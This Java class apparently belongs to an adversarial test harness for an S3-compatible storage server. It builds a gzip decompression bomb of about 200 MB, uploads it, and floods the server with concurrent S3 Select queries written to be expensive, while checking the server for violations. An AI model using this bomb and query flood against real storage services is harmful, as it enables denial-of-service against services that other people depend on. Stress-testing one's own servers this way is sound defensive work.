package dev.anvil.hostile;

import java.io.ByteArrayOutputStream;
import java.io.IOException;
import java.io.OutputStream;
import java.nio.charset.StandardCharsets;
import java.time.Duration;
import java.util.List;
import java.util.Map;
import java.util.SplittableRandom;
import java.util.zip.GZIPOutputStream;
import org.jspecify.annotations.Nullable;

/** Runs many queries at once on a small object that becomes 200 MB when it is decompressed. */
final class SelectQueries implements Attack {
    private static final int AT_ONCE = 16;
    private static final int BLOCKS = 200;
    private static final String BLOCK = ("x".repeat(997) + ",y\n").repeat(1_000);
    private static final Duration TIMEOUT = Duration.ofSeconds(5);

    private static final List<String> EXPRESSIONS = List.of(
            "SELECT * FROM S3Object s",
            "SELECT COUNT(*) FROM S3Object s WHERE s._1 LIKE '%x%x%x%x%x%y'",
            "SELECT MAX(s._1) FROM S3Object s",
            "SELECT " + "s._1 || ".repeat(200) + "s._1 FROM S3Object s");

    private final Target target;
    private final Violations violations;
    private byte @Nullable [] bomb;

    SelectQueries(Target target, Violations violations) {
        this.target = target;
        this.violations = violations;
    }

    @Override
    public void round(SplittableRandom random, Deadline deadline) throws IOException {
        if (bomb == null) {
            bomb = bomb();
            String put = target.credentials()
                    .head("PUT", "/public/bomb.gz", "", Map.of("content-length", Integer.toString(bomb.length)));
            try (RawConnection connection = new RawConnection(target.s3())) {
                violations.check(connection.send(put).send(bomb).status(TIMEOUT), put);
            }
        }
        String expression = EXPRESSIONS.get(random.nextInt(EXPRESSIONS.size()));
        String query = """
                <SelectObjectContentRequest><Expression>%s</Expression><ExpressionType>SQL</ExpressionType>\
                <InputSerialization><CompressionType>GZIP</CompressionType><CSV/></InputSerialization>\
                <OutputSerialization><CSV/></OutputSerialization></SelectObjectContentRequest>""".formatted(expression);
        String request = target.credentials()
                        .head(
                                "POST",
                                "/public/bomb.gz",
                                "select&select-type=2",
                                Map.of("content-length", Integer.toString(query.length())))
                + query;
        RequestsAtOnce.send(target.s3Ports(), List.of(request), AT_ONCE, TIMEOUT, violations);
    }

    private static byte[] bomb() throws IOException {
        ByteArrayOutputStream bytes = new ByteArrayOutputStream();
        byte[] block = BLOCK.getBytes(StandardCharsets.US_ASCII);
        try (OutputStream out = new GZIPOutputStream(bytes)) {
            for (int i = 0; i < BLOCKS; i++) {
                out.write(block);
            }
        }
        return bytes.toByteArray();
    }
}
